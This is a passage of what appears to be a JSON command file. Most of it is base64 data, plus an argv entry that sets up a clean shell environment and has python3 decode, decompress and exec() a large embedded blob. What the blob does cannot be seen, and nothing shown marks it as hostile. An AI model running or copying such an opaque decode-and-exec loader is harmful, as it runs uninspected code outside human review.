k+Isv+t75RNVsphfw4yTdE2Vbx3JqW5zG/1RqzHHJHo2YS/lLvWJq88O1no1xn5Zq/r1kjOGF1b33/zjB/fTF5I8YJx4DlEwQcN+eSoFzlEnT/78F5FJ8741U9bVmEqhgzkTc1uXEsLLdt+XHIflTou2JwPv0k6Jq9ycfHjN+HB4Mfjx4PTvcPjx8Pjvf3h4Q99AG2GMH5rEyA+hgjh7UFmuowbSwMDm0RqyHnQrrnHq+eSpHKNiP9M/SdEERPadJClHwpiSeLLdU+c9f/V6bp5w1FQXnMx0Yz+a/JVHK5BMMcifmzvSUGm1pdCv4j1lsTaUiIhOS2OSTVJ48ELVvEuPDTobcQTjZ/8CDZLp+0mQVe5LKa5IqVn4hCuy67Rte6LT8gzqbuYTJbkCUwmKJ8woZ9P11LwLTYpWF7kK+fg6pOrNpC0MFEJK5xAnt4RBVIdOMzKounU3DHYuoGNJd5HDlqAFNwZSHdlTSx74a7j+j0lCs16hO2lBO6qP5w70cVzd/f91sR+M59vUvZ8BOQ3Z+1rY6yRuN8w5U0G3uMq07LhRkhS/t9QPIDjamYSrqs2v5snxkyjPf/X3VJ3IKWq5qEuhf6thQiNsoO62fr1phThtP/t4dnwdG94ODj2ChK+ushOBj/2Tydn9mDbQ7DK73Qxsbl8ftLz5jORyWbDeiVpfptxz+HM8omW7Pxs791Rn0dP5qmWojc+soTTN+xj8W4hBP2S8ate+nCRGnt/tPctIA7+97M/fv6nv//X61ccFjdHWlHOaqRdfc4wucpYQVEPvcUpNwFO+bNrtqMVbMUNTbuennZF0BE/2rLi1mnBV4qhdRESOTPGBnavRScQzv6IVgGZwmyp/jMdbKu7M4IDDo2XLvbWmNSVWtsjeEWtGWRrOrty6gHRetx3xk4RTjqIQcWpNsitPJ0rf6YmsFnjfBzCtE0B2IzQPgQMRLBrS9WDdQlv3jbU0DlLwF8VUw2Xp+4aELz6RlrFMi6S/9G+vbS9ULor5+cb55DqeG6TFH51HbfNmcvJvhKGKPK2pqbBBGhxMw1qVuLU0yN1zEQiMz0rpENjrzTOlXSeOexgLClO+zoFXhdmdjcOU9Tb+dA0DgLOluyKQdF61di/0mXwsJMSEgs67U9M2IE+4uWNpD+MpHG7q0FYqyu7cn7f1mEfu3RsXARpf6Pvy3D00h6Qf8kgejaSjfWRmTauzcBmCQvqgckR+HWHQpoxf3tc4IU7on+V3Jriy6VckMrpjCtEZgpxQBpGg7sIzMjVRuF/IUm0VjScM118rh5eoKS6TD7b3ATX4/yIGQDx7a364XWjkkCcDAbBFX+YyHeDlup78ZwSUu5mv4aRx8ULu3DwwjsRf1z/YIlHrHWuW0PHiIP/ZfOWMZh6YfuqjU8Z2mff+eavOY/knz6q2YWrcVjCOIeiF6LqH/UjQdevcfcdyTpov+mxdZ8jKBnKgOPHox1f28qWbUe7xpYg1uRd1xLD1JaYGv4tA1rzxPpXjQ9qEcFXvTR8PL5dxTis2xWqX4ZuCs6cqnOOyFN3Gwp7W6W3j2IOC/vf2hteRttjvb8h2OyLFkKxpjEXqKwxUXFTlyI3P4QPRvGQ+nxgSW9qHKS5K9Kf/S9J3/AG2cW7qQw5J7jIGAgjCx863voxgaFXIXV4OePdP/B235cRrn1F2rrHRb7cjHt+Qnt0XS5St9eqB3hHQhkVCaQP6ftljlvyGid4ZM/IGdDo0TGXl3U6f/g/aVBz2g=="], "demand": false}, {"argv": ["/usr/bin/env", "-i", "PATH=/usr/local/sbin:/usr/local/bin:/usr/sbin:/usr/bin:/sbin:/bin", "/bin/sh", "-c", "\n[ ! -r /etc/environment ] || while read -r line; do\n  name=${line%%=*} value=${line#*=}; value=${value#[\"'\"\\\"]}; value=${value%[\"'\"\\\"]}\n  case $name in '' | [0-9]* | *[!A-Za-z0-9_]*) ;; PATH) PATH=$PATH:$value ;; *) export \"$name=$value\" ;; esac\ndone </etc/environment\ncd /; umask 022; user=$(id -un)\nexport LC_ALL=C.UTF-8 USER=\"$user\" LOGNAME=\"$user\" HOME=\"$(getent passwd \"$user\" | cut -d: -f6)\"\nexec \"$@\"\n", "sh", "python3", "-I", "-c", "import base64, sys, zlib; exec(zlib.decompress(base64.b64decode(sys.argv.pop(1))), {})", "eJytfXt728ax9//9FChy0gAyRcvOaZ7zsGF8FItO1MiSqkvSvhRLQiQkISYBFgAtq5K++5nfzOwFIKVc3uppYxBY7M7uzszOHdliWZR1UN1Vf7gqyiBPFmknWCb1TSeoilU5TYMsD4bRF+k8qepsOl9VdVp2l/Pk7rIoPlTdvJil8+zyi07whV52l3f49VlQrq6uekFe/CvpBfuHxzs7rzrB2eudV8E2PcqroMgDvFJd5GEYfp/Ol2lZBQwE3d2uslkaVNMyW9YVwZLmdZDMi/w6uM3qmyBNpjf6tBsc39U31NmX3f+hhnWSz5JyFhAkZVLe0Sjzuy4NcJFf5FdlsQjG46tVvSrT8TjIZPJJnhd1UmdFXqGV3p0WeZ1+qqkfe+vnqnDPi8peVqvLZVlM08q7deeu63SxvMrmqbuRLVKFZlrM5+mUx+4ml1MD0ttkPk8u57QX+7Te3lVdlPomNomAM28c0099Ut8tM1oofbCb33WCQ9rX2dlqiX7O7pbpj0mJqZ4FffMzCs/CGPcOjk7Pxt+d7L4d0MNXO0HwGa0+LcasCi7T+jZN86C+SYP6tgiKyyotP8rKBcVVkATzoqJlKi7R0UU+JaSpgpO0Ws3ryIEQ9y7ygP5oV86op2JVT4tFKh3Q1YJ2sBtMJmlZFuVkEmQV3S/ydHue5WmwoFVOrmkatKg1tpdWf4qlN5uMnsuUdjifEh71CH9ruVnVMxqqR/+W9gaN4d3gEb3f2KfZmF8ibJ/7kzqgif61uNw8q10sAa1SUvNSAZNK7HNJWFnVNJ0KFJDTJnWCy1UtLTN6cFuUH6jVrEgrooI6+JAXt10zqcksq2jTpzeTgK5qenuVVTfUEmNgzb/gbolaqH/0RrSgyMY9di18psds5k0259WyP81g3q0y/dcqXaXARrcg3Da9IrKiduNxVKXzqzjY/gav6Yq4HQmuQqzMPRp1s9kj9hZLks7W1kTaAKjH4CbBcgRKY8wjsjqU7cDY9GIkQ20p/jDUHZ47b9/VvKAlBj6DRcyynBvQjTCkG9l1nsztnbPByXu6e10Wq6XME1RSrohkeWKCz263T1a5Q9wA/9fJYg9KbtxhrkWQBGWSVSDOJA/ST9N0CdoJsitqG1wl2byyu71/pbgj3WbYzmw+N4sUJFfEDoKJznBiaLSDntAYDHMiM5swRiRlyhBNb7L5rEwxquIVz3QibxE7PSEeT+OW6YoGrIIPGDWR5QhoEYucDwXatGQGmp2ndc3spqZ9ymfzNDjd/27/8MxHN1wUS+ET/WB4FW5vC2j9e/n3kRacbmKsbZ5Z/890ZysajrA4MnY6r9JgSK1o/1PcymfhKB5J70l5/RFdh7ogeFtHxI6X0SL5FOmzTrDTfRXHHYstI4PGyYx5TJ8Rp7soiAaLPJtGcfDC4JI2LbiZY/xd4CCAoA3Il6u6z1jWCabJkg8behN3gUYd4TNVPyxTOkinKcE6vUmnH/rvEppibJhTUq+wWhiq6xhaizMBCG1J2P36vwOijUjv/LEf7DA+rs3mGzvXGPxdzujjg5PXOzv/TcezTjV6pbAozzXACN+kf+j4pc6K0t6ml/zbV+G9rvBwZ/RICJ+B0vkAVxDv5d/H0GPANEzrRZ4tzgnF+ntD192dq0eD+SEwxa0LY4sC3q2W86zGdKsoHm6/GvmnhDmfBJKOP5eOP1/dNjs/Gk0nwUOBkdjRY8ebZOOj38GYWlwUnEYAtswGHN8KPDJQB+uOhZZlBsEL2JYOhSPRCMBYA5aFqG9phKERNFY0oBnLy105KB13J2mni0Ej/7nXvrUtencdj/zX48YmuVeYBs3qLulYjehUKu96VmYaDkck5Izai9wJVjkxNL8dGpF4NKLFAJun7SYx985tyk73S96EM38Llik9m/CYE+nSY/RBRdJQdZXRqTzhZxNMi+UlAYb2ZplR27+YieEZZGszQ7tPv4Eb3RJLT1lg4DF1F4JeP2AwozjezAa+toN4e8mtqnmaLiNejk374DaASO8qKxdjCH6RyINpayuMBDtUmWk04kXFuW9vreG4yjSVyEYT7XlC40Oopdu32ZQ4Kc4l4qAB6Q5ZQYfvkiQee4Qe0eJ5IioOOKxRmhera9JvLtNpsiJsTJy0lqnQhPOM9g1yx884DVOaK6kU0HgYsoqkvvb5RstQMTtO7ULQwlvKwcjcZF0oGo4cU9eVd0J4c/krmnw6i7ijLkm2pDKJ9uAN6TEf0q5IR7pMZXtomj0juHaMNKcMaZrQsS4y0DN8x4r3xHhIwCD1CrLYZEKHIG3wopqQqHGdfVQVoaJTbbYisRfNldHQ+hVmaEZKGdihPS0VDdD1Zc0NUuQ9tXkkJYEWG6ILYzeNmKzqopomkLTNGFnN0g+L1JN7vfsYoANIoJOwsb625/0akGHTLlPTFzFvgTYw7HVyLze8/joABErJ5QKSGB1Z10mWe8LqIlmOCU2JQtJ5dLXKeft8kqGlVwYGbbzqOQKSJ/OMema9hrDtzzu8XbNsWg95I8/WaWkyuUdPxNd0tAg/40fs1oqlUZKuaFsm3POEJlASW6jcnqimmk9XJQmOdVcU6MpomGfc/pg46OBTOqUtKFlpnBe3Hd6ZBbBGVXnaCCaFPCWCympDqrya6/1EDFGMDVzS7XVMwLwjPOrSskbzZHE5SwKZbCS2jOacY11UQyT/67T8rl4SlpLIUMpm3ZBiOl4k0Mqi6oZE6NkYtxydGKV8WEMHlC3ANnm78I8snc9oEyIxq8jhRnotSKdOWZFzuiJ6p1mVRNUFkRcYEg9rmRo0ZnQULMCYCDk/kkJByAFNOP1I3F6VyC631IO4Um15lc+hQDFxcrcynjLG2zKrgWdtzpblPGnCNhgZovAlfpF4kuV8o4ufUdwlpCbkqLD3L8uiqE23MpLRKs3M+v67rAHpKCwhNAaSV73Vg3j0EhpD6GGPt5MDEkVO62T6IWLUqXDp4Q4kN7eXEJPDnOS8kJE1MnDQMEXVTdi2EFm4O7j50/johzj2emTuTTJI846cCvNUZPTph24Khj1WQCNjFuqKDSEFMSXl3Tu6FS3L9Cr71A+7rBhs01wJgr6Fwpwr/h8jRZ8H7ALHmy1E2QyOTge8gLQqdGcDvE4CV/YHpEjBHe7t6I+94J7ehuDGzY30jr87RnZvrxzjo7N2zEcWTY7+Gy3ZbOdI6bCwcgjzLjVf3BgzoGxzQkDdEH/3eurABHSDOTEZsR3pY1bWq2ROpxRdFfkCbMs/Y0RiBZcBxgMHFBw3FdLmVgvGaIv4UPZewjDxcrpguSmMu+BZ48u7GrqFKBrRZXhxsRPGw1c9q2vgr5AhP+rMO8HQXGyBe9Hjq2qWQsnruMHjkaeinX6185Vn9mBZKNrausKi00FBsuyGlTwucVRgHT+kd8QcZt7MYBcI/np6dEiC0s+0u5bNvAXeWaa9hMlrMvnu5Oj8uH8vliLZ+smkG5yKGtRqLGyo6uOUcRIC/WQyqwpiWG1GswSkEays3dlqsawimZgv0cicx5er6g7yjH86ehxYJqOC5qbVSAgk9BEcHu0Ngr8efUtgsbANpszGZeLXOe8EjQJuvUwyT4kyZmp+DEbIsLitlpmEGIJo13V0kX9BR9DT5vSyIAZNMuCqXHRByVWXJXgY1PniGeM66e1tK7mjHSUNPbBx7tJUTjGM6pCEvh0rRmGoLK3MqUR8HHBxS+2N+efvMquXxvLNBzOd3FaMmJer8ZSWPt1oxt6jk963YzuiOD/e+fLPNHvnBrBA/YLXwvQtqjPeescIRwS/ZwUqnOaNwXa+Whvss4BEaruMPHTFImP0Ku4GuwZJkvwuEO7FTenwxWDsBCFS+Nv54HywR2Pfh8eDw739w+9wxA3+fjzY2z/TXycDaeVdj981f35/dKC/T38c7w0O7I3T48Hb/d2D8eDv+2fh40X+w/7BgY737dHR2fjd7v4B2r3dPXw7wCP82Bvs7h3sHw5wDVqxrY7Oz8ZH78bvB++PTv6BG8cng8H74zN57Wz//YBaYBiaio7y9uj98cFAW6AfA/iPRz/w5ZaA9IgFPUmTCuZCUBrpt+DvgUjhvJrWRC6nhOjhFZ3bl8XsTg4HUkN4XU/Pzt/+MD6BO4NwlvSQJU5YFfvDPVLoibPk07tDiE+nqr/PHo6hB7Lk+BY67vXDIe3TAeTRhzNS1Pgqfvg2mdFjwhES8uvqYT//mMyzWbQ7nRYE08Pfjk5jo2GE1EO9OyexmHp/n3y6uLh9cUznIKEO9x3j5vt0QfdkGHrwPWHIg1E/ghtCTuqNuMjb7wc0J+JbEIUaWL7NEkMoWIluFS2F6xLXyD45HM3yqwIoepF/e376D+orCkkNKab0wgxbs6DGfEGkk+dyeUnPP+jdtLya1mWF63w5haR29O4d0IW7mmFR8GxW3PK/sHCHsXiUSHa9gxU8mS2yPMMCQm+g/9FtYUz5ISElYfHxERMDZrpF8zoY7P6oP5sTn6fJR2IYIfoHFysZg4SJ3ZJQDWgIiUBuzB7F1bWhH1JXbCcVKxFsoK/Y6g19jw0DVV0slzBLlg1NEQyMhN39w7PByck56EHsmRiLBKfTJQRjoGe5YvN0G1yWXhhG5z+aFyv2ACSXsCCxAj2dJ9kCuH10svvdYH0SBF1Jagz3fpleE+TPDILp8PKwTgb5JiiIFqgNdoxuXq5oy2ufLPk9OYy5GUxXpHEUJLsLamELZ+x0IGBJ6KBeVkRnpJiTagAl9kO6tv10whAqvts9Pzh7kl6JhmCEWhb5jDabCYc6Tj8t6cBPZ/M7ekg8ni4fDorbICJ450RTJLU+nC2We1n14eHt8Xn1UAGJiX6vqa+XFxenLwImWEerP8DtUSfVB12Dh+iYDsHi+mFA4BTXscg/D5fwkTFHAqBzEke5PR2ED3t0TGUgJTzOZg+M1bNTaKt7WWlGugofBDce7nUzHx+6WxcXQ17B/xVyd37Hn1iqesrtKDKXPdLZ8iGbhE28E4J3DsWlYXHs/IFLoxCvk+vHNqmshWy1ZIKgw6wbTEioL/ltvIYfxKwLJu+J4Npk3e3IsFk79yKrYIMwIqAZz9nB5QH6bt+TEexdVuKcqCi2z4bh/RnTFu+Ob1g39nSRpIjjg/6tK5xAnqY8aVre6c2vMbvzQOoOCEkv4TP54Pzk/Rin5fjd0cn73bP+55W7/+3+2enZyfhgcNjfCZ27yhnrv9yJW/MdQxCNrEYg0rD4wXqBJyF3u12YvWEaNrZYkX02m2JFXlH5kGh8MhH5JtjefleUi6SGPUNkJ0IhFqB/hpGRVmm+AqGCC5B0SvR5BXq/AeOU41mGO8+BM9oFuAYbLLrBUU6vWBs5Pw8WyR1r++Dnk8nDZNLWI66MFBeF0E3gYNMVUb15WsxXC/ZFhp2w+3OR5RGxaG7y2Nt5CFnqkMFojMarUN0DY1gPZRXEeZkXN6QKpqX8onNULuT47ctveD5lwfr3CsSj56o0xt7ilqGHRtIt1T8yhDKpCmb4QC/N09woSCSQvooZaFZiCGaA2XB7Ne3IQ6eqyLR7tHrssCluh/kIPURhlK/m85glv5e7dG6L70YasALUcWuU5qRREhNPDUiPbgS0pdfQDDNrGGIwCboZw33pT4iOrcRYmmHNYC+jNR75GMAzviRW8EF7HjmSyKpxMq2zj6nYvt+Z1fqG/T1rmH57k7J0Lh4BXzpvkzE9HypujVgMJUBUfgeRbHrMcnCbWtWbHzkqfNqOaFnVJtXUKa58rBsilNmzRd1Ogd0qbCiCFcYuUcdnICHJnrtlmdzts4guoi+JRW00coAM/VdGgoyebmw1ZkaWT0tapYjfsl2zK7+5OmpCiFombjkDzcpoo956Aygdj05fN6RhSBdn4bOUC9Dk6kpI9vPDh8/PHj5PHj4/fvh89fD5IIwbNOYZAGRdzCn8kUQCCeKy51uHT7SOkcj6DJ5P3n/2bHzLMv2YFRwOoNPtXqe1Lr6KBDFbYKXzxptXdBIRu+07MEBs4WqpBk/gpx2A1sn20iXFqMJ5FpHgHcdGUKX9SdgHaMZQkIYAB4uuAOnkXXfKydAZSN+BxozFgNBcGOMdbuKdjtjGFyestFEGpLRGSUwhbs2M1NQjAlstxWwFzUWvIB9P2J07mWQ50QydO5amhMn3WiP+/yKgQbsTwrmnUU3G7tL5qTsTbTVxqbV40r69dszn2sv2lEhgGQ0WjWQBjXBzQgDJmkzs4oNxUgDHu4CxEpeN3p2fnZ8M4jaL5Z/e0s0l2M07dHW49mqx/UmuZ2mNaCr8qG6KW1ZQQc2x2w0+yHEkmZUqw+jNIv5n9KYPwoeE3cfhp8PDmjtqETgCYuCAKmE5qNIZXXRJvJkRSNzb138kzSKOoOjHffrndAsdYuBYyOmqTFMBBBGQFQs5zSGGoWhc4YjlXpFVWsMQ0MELadaPut4Yza6EQIXjYnbhCH3mNqZI0UNjctk7Zk1yCJ+qsn+nfRhT46bt7cuWOczhFAcH6OEmqLRRuDQhbS5OkmlR4sqqrsqGEBc9ydAZjen0q0RXbC0KVvxFHLwgSUpWZQP+GOwQUNukon5TEY0+JvNVaqNVwEJVQBL+1Xzsgqn5PhCNAX1s0x0wB0YmXiQ5/LO8FgG91wCGH0bwFHCD5hIPVWX4cXByun90GFpJsRuS5Ph6ZB2ev3tL9dAmFb8GSTh9isUWj8EquJHDvmfWHd2xR5Z+mK75dAiHIRbN3JM1Nr+6GjkXkfhOnQSGro0D5nfY2U28K8zr5vo/am3/IU2XqmWyhWReVOL59QNdSIE0gxuDPJCaHsKyYprAXgMrFWtPPIlpzXpR+aFS4dWF0waXKQIm8V6VcgCGjAg7kos57iLgNGPTCgyqlURjCXaJr5+G0vhvjjGlPkkE4XAOdGt67aixVoIg6uSuCk7ODw9hsDMhsIkJ5O3yuvwnAvOvpqRaborML2kFi0XD+WAC9Asxaf3+GP1WPP6aP4Mli2T+i+H6LojU+joGPx6eHxx0guP94wH9t1im+UaniDMD/VaXhw0D8gO4Os2AoU4jVqXDwXYdoNUvDPWEE8sMrYxBDoSO/OAG/rUytsYtkEnjBh9VjTtOAuyo4ez45Ojg6Lvx6eDt0eHeKZ0TX+1wTkMihnhm1IyR8+Ka5r8qsbwWh9ci8pkXmYD7/P3u38fHu+ensFV+2UiVILK4TYRMPIpma8I8u76pYXx++8Ngb7y3fzJ4e3Z08g8Oakjr6UteuFAajNWRggjR117/NC8Muzc+Pds9G5yye4UE+p6ztYvxnW6wrEr6XfiI91UrRDCAC2WTaKWqYjNfIvfZTwWL708JuMSVhjGC1AtjDWf7WFUw30BGD/F0SEK+z55ZFrMUti3jfdD9yQDGTrZbgwPAhx5sl8H4IpdYxmHwX58F29d1sBOM/kKrjz0GCGOs4KvgdfAl7gbmRAlWyxkMVNZnw9Jb+F+vQnZO4/J1GPzpT2In+EvAQXbBq79wfC/6rm6yqzp4TScd31C2ZIyue7qBT5ldLac1xuCOOxHy1eKSlkRs34JXXqaH5IMgSixn03uAMGtnZvRzWvzoPRWUuWsvQYNe1uDVtpRhUXDmmRrMtDab/Myk3OHEEUc3ycfUsfCem7MeVzeIyCiu0zxldZKEtosvNDYSxOnJ+Zma6Gg+YmVo2hy+TzHTo6srEv7M+e5RUt+GTXqWBt8EmiEZIvwWzd/Nk+vQ/Pge7h2YWIGU8OSxD1KOvbd5Lb/ErOdrWXTmjhWn+2LvcF2POIZoJ3S2nwbwak5DzzuhJ5STlOP1umY3goSpZ2fYeKpgj7pZNcuuIe60Ank+49gvxTz4enISnGlhIVazHZX9GrfFioWGD6mjI3YSapAjsY2gEFy4JZUtlT66zaHYNte3BiDYfjSEc20RWIJbsxQ1u0tqHMS1uMzQ9uILO+GLL0aPL/Wm2y/cDZudXCE1hLowOVoih7s9YwwYdcxg+shsutnMVoiVQ71usoTLOLJcgcfrNNZATPQc9w6CCziupbV9cUvZcCM46qV9UitYJFE3ngmTVpXF7uBhLXTKEvH+XmV8Oo6OE99PJH46JJpV7MRAV5qQ5NyaBIYXgugU/gBivPaBwJ7qQ8UJl2KxL6bJ3BjC+JBggTGRmDiGRNhf0+OUzGalZnmpxR0BKJD8oQmy35AAgBFjwsG2iDJM05lmiGUfqfNrdXfXhNvi12IXeiXHMZ384gB1Y2Jt2k4E1kqYQb0VCYd1ZqLh3VV9g6RJc72vZhzx7x2TiMNRFMViscrh/6PjiM4lehnR2hwpMV9dZzl8gNYdwbIOT9KYOaxm11FRFRY/oy1Fnq1PVLydkTGW5KnmWLHy+gg/Azoa4heRitVMwZRkjpmG8V+LURFxso3eXnB3p0bPAPn07wHKI3s0rLVE7nHQwS5togSKEbGaG0yqIy9k87kIyPA25OBNQLYWWMUGLk4LXvbDiwsIPOinj8Z0Sft1w6lWHg1/TMoMtk82fauyTCLhO1kfjpiU6fCjvTGCXQ533w/MTMFV99LLLGFD4eUqI94peMenfCPgspFio66+LQsAtN8NmrBQUeg599YywcTWtGbm2BUj/2mdLquH7xVFfLtHI3nGcB3jMofs2DYMdQJ3Bx3K3XWce7TxlKEPRGh8Hgp6UeoVI1hoQOQI3g2YbN42EK6HfR+q2OZsmunaynz9x+HFxW13FF9czF6EHYVg2AR05McWOmZbRRp6b3hs25zcZL1GgDKWy6ZFFckfTGd8ABqrpgLeyAZoxK+3WH8lBGy7Y/Ll8bhbgGFi292MaLnH84QU05uxyenjmRANrR0X4OQLRKgZFUZsFRoPwupSpdqSWg842MW3IbS9ZCDVtpmKT2B7CiJT05iqsPV+4pwktLAmKiLdIvk0tt4eRHHK6tOCiwnrNyYVEeFBAGKBVjUULx2b2malcTSYrAUck0EJ/S3wM7N36ajk9G5+E2pyhcNTMjUk6RacXVJGvFlM/kKLKSYK6GGIaqSDyYwpQRW5PXwbp1NDEl6X8S1dAmrX9uncIwiiogTDUZTfRT7nhAFzg0GzubXdjNi54jtIcTWfL1g8KkOJnIkuLoagxVH8JhRUNVY7+WeR5WPJMt2Iti+CqKXLq/ysYDMZ7BhFYYV+hmbmDTUcoPsq+ZX91cXw3xhAzEml29E3yVf3tjncquwHWOt+lT4qJEAZuPd85nK/JZvelU2P9H4HI0fwguuNGBYYiy1go/7DODZjrHIzyr3bNhCpqkYd1QU6oj9jcWjWERSwXl8gZM5s5hPHJneD6QuilCoTypmzmfralZl9FvyNLTyc6+Qy6yot60BovFA6y2jCd5JP1226khvwjhXUDdqraBd4qNNmhcMsgSSJe57khkULfKSRBtcKCDKSeDttzjuyTTIYH9miKYWN+HR+6nEtd3RYm1vbGymhNCIzS4KdkdTBdSWFzZUVSGw+tvX5m9e6Kr5Xmqg2p1W2LEPf8l1rnuq8KZHTzcLXMJWrPJ2l5w+GbYWbaeM2eOJZOqduJfmkp3KTLyS5RZc8u0YI1Fo68iYANLPPrCS606oFEt+HnJZ2MguQ6Re6jZqPeVFDG7DLxS40M7DHWYPJ0wUvDPWh3sVsY70Lf5Sm7mjAcogIzmjoZkwMTcyOUTv4RcKynuWVm2mwwTO/3syzR8+wwF9mogLaY3OiOJqavCji7oemmxFXQIjjJ3ifdPors/8Q6UzSGbEyEj5MMZlm2p8v/hknj0q9JotCEwcD9BBrdGyacorxCtEW6D6I0k8wpEMy5XYdNh9zI+jTl9TTlStkxEccAVjTxgDItW3lg6uVFVetlkto1tG3eIW63j/iZLC29YidKd0r7lfIdkkz7TBcJHLJYzZOH37bMpLoJkmxlNZNLm7RyPf89Rl7T05F89naU3BgE9oVVRcOlKhtcOdUvqPxyd7R4cE/WhORfD1IdZcAihpOiXGlHa/n1htcicDsRyfwjfdaV6CPqiPuJc6U+3V4yDhiKTBilZg9SM/iIgvZ4CN8nohdHWcMB/CbSkHEDDkrEcyJMa0wca1G6hCD73zuZKaZsZfIUKe+86BMtU6N+Bjo/CHpmNT0BLGBlqOVKXZEVGfPZYMEVq6Gw1YdPclQE8YKC/sktn/IlpXvEGX9O70NjLNSkv3ZyDTBvUnAe6cuzUXxMV2z9WiKRN84/CXc1Ym88tvyQj/OyBd7bbOGc0bPWlf/5gk9vum8kOAFVeDZRMGJhpw56lkOEefPOrwX0YkcP/drwyw0Ykghb57sqloaaFn245D7bpUmJYvz0ZssVr/KxcVPb6K9o58OH/ZOdvcPH/YPd9+e7f84ANDaheqtTYA4DRHM24NMm4waUwMBqyM1Yj9oR+t49a2TVMqI+L+p/ZgwYkybDrT0TUHMSXy+7rGzwd/jjh03GobVDQcTTem/6q9icw2MOWbhR6ZOCjy1Phf6xVVvcawNIRLi02KbVBM17j1jFe/CfQPfhjzQ6NG3YDN32iwSdALrxdQSKX21Q9gmPT1r7RvP8LPfGnfBOnKFMAu5+o/GXPyEWywhI6aQ3R88iOFREK+7LvQfGewmgMJ0v/DYooZeiH9BjC8im/2uTMgFhwC00yKfCDZ4nyzh+H+qwt8vuv9/wSevznj1wzc0e3R9Mtg9PToUN/N0uYJb+W9Hp++TT2+Xq+O0PK80ZQ1oyxk1136j75DEJa3ECY0TXnQeGD/5GFhc5GPCwJO1vB8b4Ba96YElXlxE8ZsIdoT44iJ+c0EI+ILGIL2qOj7vI3NGbpxh0HOJh1tLkuCNh4bkq2etyOuOZ+8jsW9DJDYrbJh2Co1CymWazCjfeYrENCQpEQ7CwnQX0LIwYz3f32skpYeCndZ82jKwsPFUMwup81NJ8RrkhINTNaauG3iMquem7Ol/nxmPSkXHdb24LtsOFeJAyWVSmZIQz8VN0qT6z8fYJVVVTMc0CucCzpPrqv+vogrjdmglRllBx3OLSuMZ9LDHJsc4ttioknc7GhCW4Je9kURhMuZEFoVCb5yWTOfWbMj5FJ6lOmJLdQdwjpp2F/MnkgTKzu0wAplaJuIMBC7EfpggP+XYZz4YdSLeiaw02ByoaUx28HrlZtKkImYEJWRJ8CgfEbRG7SuUP/x3+wHwvWXyxq3NcQJNzDfMdJVr1AjEODBUU+5VDEIobELjNmsyAMRhaDWhcLQBnZX/aFvuMRwFW9zbEA8ruC98LvRE02tu+uhZ7knOWrKjJXrV2fCW3JARYg/eagnJzDi4o+aLndZ7xuFXMh3iCOhO02we8cgv2QAo4GkRHq8He4f9Kc1G7bhVXSVZ8C0db6v9VnOdTGMdzq6Pi4PZtfjlMOF7LurEeamaAYiAD4/b1EUAd7nhhiZAcCFVJgW3OeConEm0gljel2VWlFm9pvKOSXLJai00KshbtbB3DZXX6kDgj+uLjvl92Hbxb/vhPL1y/lj/zPABQgZrrdB4WUa6bX5KgJAbk4azJHghv55ZsElm1jVDqzPh9ydS8oSPF3gaWOYVde725s4FcFXqxLfKGv5ORAmSkiAZto9FhwkDPAGhmoR7RKjOhXwlWgRlZGC7Ev7UbQDrfui6uUXko0sCIOiYAOLxNSQCzhZq6SCIs0MXRWkKCAEhGdQGT/AwnlfFVQRimuZDjHgzXuw1GWHH3/4hGmjKEi5ZWG+M6SWzNR9A8eJX/Hdl4IydZhH/kBFEE4KxDLPTX747HrfjUXMGzCU+RX4/zwDKS4aWJIV/SO+MJI9bPf4vM6KwoY5ltaZXDCMPrpcvpT3/6pjTxzgh21Dzttnm3hSYOtizZhOdwOOGkd2wmJMzGYa2luiP0D7oHaTbfTsKcS8HxdrZ0YbFKCvj8SIh5WbMod8pl59+XgnhkptzHGyie7CucSLJ8LaoCud2uMMRpOnzQfDFZsk6VN6Vsui4v0ggwbOVuFD6nUzYkME1a7rd7oTrQEtMg5baE3uh+gTEzOyy/OnIzWbzFKW1oUh73ZTpdppLR0zUk4lasPkZX1VPxAQ+6Sb9ncHd1/Pi8mkNaVNx9Y1x2raOOrAsLX+h2Lq9/bvVq1Z0teTc/2aVzFm/NZC97YaxVRvdrd88iJEsdXKeyPgfCOq2dUk0KpuTXvXa1HXQn16FDL2jlT1Mcz8+XJJP9IdLWZXf/6ngceOO8e9peo6JJoep5Kejkx8GJ6fj3dMfuLjHKwkoXxK1SoS8lOmwrjxEch/9sPv9YJdb/48fJ/4XwkkMoYmVtNpa4jgxO32RHw4Ge6ccj3TqHE4hpJlQQUX4qrAZe+dYxSd741sUAZFwV9vDLN3jaHHby784BKiod5Ep2mhYMTxZicIvettEcZ4l1QfV/nmVaPfH7/YHB3seuFukuKKtjfW1b9rQX7nQbDdUHrKFebgM0jy7RplDE7A7yGfm0iUnd+xgh6sFQ83PVwuU/MDl+yx/C7FWLqUuCEfkGcVOo3/tu7SwpnwslzVSydkbCfIMPVFRxgfh7Dgt3xaSkUgwYLLcZ02HwjaX2bG/CHe2c802tjcIdxq/EbTLlZPShBMd446tDeIsG1J16peLOjAHv7xjf4aeSlbipgNiYHQwLdc2mchiYUrH57hpEvHEXJ/e8Z0r+HicTvdZ8K3kHr3+qrvz505whAJLq0vxBPcPjyCTwZ7HtfDV+8Ve7FNTXSPvaFFL0g6yHN/z4Mx8U+pPcu7UNoGZdryeGs7ZKLRTojWMuJYV7+jR8RFym7P1fLxvqIPXXyERWzW7sAG/duN10ohm0Sx7LyJdAdxy9GFt5P0IhSKIj/a3l50s7Ji+nH2G97UTNAJvK1uwgAUG3iCc8uBEtEucy51K1n3X6CucFttcmuezaonNINiy9A05wMymyA637Frwuqli1q4F0HD7c+n0xsotUSNzudJSyut+EvCKmRpygu5WYCmZ5gwLlE7SxTki+ZgF6SccL60O3wSEKoap9KM3f7y44ETPi4s4Fq/M+iCtGXrCKq+KdigKgwHIhNx4QeOhv6zmTWMMQbLMXSp17vGM8WkkgZIG5xvraTvxaXe9Hxe3n9u1b/Tjal54diX4+6F0bIhLt+E0V8KpKk0zHoa7pgKB8rDK5al2wqYJI4ejy6PfNS3Ldr4Wb5Z2iamRVsTvIHCsDGlv77/swGfSDnVFSWAPAW1h+aSs0vEivU6ktCfsfy7l1cVP8pBibzTRbrA2zrqjF3E0fP/d2fHojU3IboZsWNsPZ+xE/PrwFSlXW0H0Kvj6a3x8Z4sOKuoj7NJM0k/aBtm8zLFkcAl8a4MO800Las/A/aQ1j0RfrcsNyZmLFuJ9nA+myOpkYoxGvYRkn95rvxCCtx7WX3hxcUmNoze9XuRI6YEWaWuYbP97d/v/jThSd3u0FcdvqNmw1x8JNXKk4PrS2bUCi0NeDSyqZm1w79Xa+nD6jV8tCfjLjrLnEFh8dwZ7lbdZe6WbYyjeT9Q0fPgn3KGh8Wm246b8jP6upNpyhQ2Vfdv2bJ1wyIrfLGx0Fp4MuG7j/ukpKkJaF